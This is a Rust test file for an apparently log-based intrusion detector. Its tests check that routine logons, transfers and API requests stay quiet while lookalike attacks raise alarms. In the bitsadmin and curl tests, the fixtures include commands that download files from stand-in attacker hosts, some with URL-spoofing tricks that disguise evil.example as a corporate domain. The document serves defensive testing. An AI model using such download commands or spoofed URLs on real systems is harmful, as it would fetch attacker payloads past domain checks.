//! Tests that ordinary activity stays below medium severity, while attacks that resemble it do not.

use crate::support::command::json;
use crate::support::conn::HEADER;
use crate::support::queries::items;
use crate::support::scenarios::logons::{OUTSIDE, accepted, failed, repeat};

const HOUR: i64 = 3_600;

/// The start of 5 January 2026, from which the syslog lines count.
const START: i64 = 1_767_571_200;

/// Returns the titles of the incidents with at least this severity ID.
fn titles(logs: &[&str], min_severity: u64) -> Vec<String> {
    let temp = tempfile::tempdir().unwrap();
    for (number, log) in logs.iter().enumerate() {
        std::fs::write(temp.path().join(format!("{number}.log")), log).unwrap();
    }
    let summary =
        json(temp.path(), &["detect", ".", "--no-state", "--output=json", "--year", "2026"]);
    items(&summary["incidents"])
        .filter(|incident| incident["severity_id"].as_u64() >= Some(min_severity))
        .map(|incident| incident["title"].as_str().unwrap().to_owned())
        .collect()
}

fn alarms(logs: &[&str]) -> Vec<String> {
    titles(logs, 3)
}

const NONE: [&str; 0] = [];

#[test]
fn software_stays_popular_when_logons_name_the_same_hosts() {
    let flow = |secs: i64, host: i64, to: &str| {
        format!(
            "{}.0\tC{secs}\t10.0.1.{host}\t50000\t{to}\t443\ttcp\tssl\t\
             1.0\t900\t9000\tSF\t8\t1220\t12\t9480\n",
            START + secs
        )
    };
    let flows = |installations: i64| {
        let check_ins = |round: i64| {
            repeat(installations, |host| flow(HOUR + round * 600 + host, host + 1, "203.0.113.80"))
        };
        HEADER.to_owned() + &repeat(50, |n| flow(n, n + 1, "10.0.0.2")) + &repeat(30, check_ins)
    };
    let logons = repeat(50, |n| {
        accepted(n, &format!("user{n}"), &format!("10.0.1.{}", n + 1))
            .replace("web1", &format!("ws{n}"))
    });

    assert_eq!(alarms(&[&flows(7), &logons]), NONE);
    assert_eq!(alarms(&[&flows(1), &logons]).len(), 1);
}

#[test]
fn night_work_is_reported_only_on_a_host_that_is_unusual_too() {
    let by_day = |n: i64| accepted((n / 20 * 24 + 12) * HOUR + n % 20 * 300, "kim", "10.0.1.5");
    let by_night = |n: i64| accepted((19 * 24 + 18 + 3 * n) * HOUR, "kim", "10.0.1.5");
    let elsewhere = by_night(0).replace("web1", "db1");
    let help_desk = repeat(100, |n| by_day(4 * n).replace("web1", &format!("ws{n}")));

    assert_eq!(alarms(&[&(repeat(400, by_day) + &repeat(4, by_night))]), NONE);
    assert_eq!(alarms(&[&(help_desk + &elsewhere)]), NONE);
    assert_eq!(alarms(&[&(repeat(400, by_day) + &elsewhere)]).len(), 1);
}

#[test]
fn old_password_is_low_only_for_the_user_of_the_device_and_at_a_slow_pace() {
    let retries = |user: &str, pause: i64| {
        accepted(0, "kim", "10.0.1.5")
            + &repeat(150, |n| failed(HOUR + n * pause, user, "10.0.1.5"))
            + &accepted(HOUR + 150 * pause, user, "10.0.1.5")
    };

    assert_eq!(alarms(&[&retries("kim", 30)]), NONE);
    assert_eq!(titles(&[&retries("kim", 30)], 2).len(), 1);
    assert_eq!(alarms(&[&retries("bob", 30)]), ["Attacker logged on as bob from 10.0.1.5"]);
    assert_eq!(alarms(&[&retries("kim", 1)]), ["Attacker logged on as kim from 10.0.1.5"]);
}

#[test]
fn forgotten_password_is_no_break_in_where_the_account_was_in_use() {
    let attempts = repeat(12, |n| failed(HOUR + n * 20, "kim", OUTSIDE))
        + &accepted(HOUR + 300, "kim", OUTSIDE);

    assert_eq!(alarms(&[&(accepted(0, "kim", OUTSIDE) + &attempts)]), NONE);
    assert_eq!(alarms(&[&attempts]).len(), 1);
}

#[test]
fn bits_transfer_is_quiet_only_within_the_domain_of_its_host() {
    for (urls, is_reported) in [
        ("http://files.corp.example/a", false),
        ("http://files.corp.example.evil.example/a", true),
        ("http://evil.example#.corp.example/a", true),
        ("http://evilcorp.example/a", true),
        ("http://files.corp.example/a b http://evil.example/a", true),
    ] {
        let record = serde_json::json!({
            "Channel": "Microsoft-Windows-Sysmon/Operational", "EventID": 1,
            "Computer": "ws1.corp.example", "TimeCreated": "2026-01-05T05:00:00Z",
            "Image": r"C:\Windows\System32\bitsadmin.exe",
            "CommandLine": format!("bitsadmin /transfer job {urls} logo.png"),
        });

        assert_eq!(!titles(&[&format!("{record}\n")], 2).is_empty(), is_reported, "{urls}");
    }
}

#[test]
fn api_request_is_quiet_only_if_other_hosts_use_its_server() {
    let sysmon = |host: i64, id: u32, mut record: serde_json::Value| {
        record["Channel"] = "Microsoft-Windows-Sysmon/Operational".into();
        record["EventID"] = id.into();
        record["Computer"] = format!("ws{host}").into();
        record["TimeCreated"] = "2026-01-05T05:00:00Z".into();
        format!("{record}\n")
    };
    let lookups =
        repeat(8, |host| sysmon(host, 22, serde_json::json!({ "QueryName": "api.shop.example" })));

    for (server, file, is_reported) in [
        ("api.shop.example", "items.json", false),
        ("api.shop.example", "tool.exe", true),
        ("evil.shop.example", "items.json", true),
    ] {
        let request = serde_json::json!({
            "Image": r"C:\Windows\System32\curl.exe",
            "CommandLine": format!("curl -s https://{server}/items -o {file}"),
        });
        let log = lookups.clone() + &sysmon(1, 1, request);

        assert_eq!(!titles(&[&log], 2).is_empty(), is_reported, "{server}, {file}");
    }
}

#[test]
fn trained_models_report_failures_unless_they_are_an_old_password() {
    let three_days = |account: &str| {
        repeat(3 * 24 * 60, |minute| {
            let desk = minute % 30;
            let mut lines =
                accepted(minute * 60, &format!("user{desk}"), &format!("10.0.1.{desk}"));
            if minute >= 70 * 60 {
                lines += &failed(minute * 60 + 30, account, "10.0.1.5");
            }
            lines
        })
    };

    assert_eq!(alarms(&[&three_days("user5")]), NONE);
    assert_ne!(alarms(&[&three_days("bob")]), NONE);
}
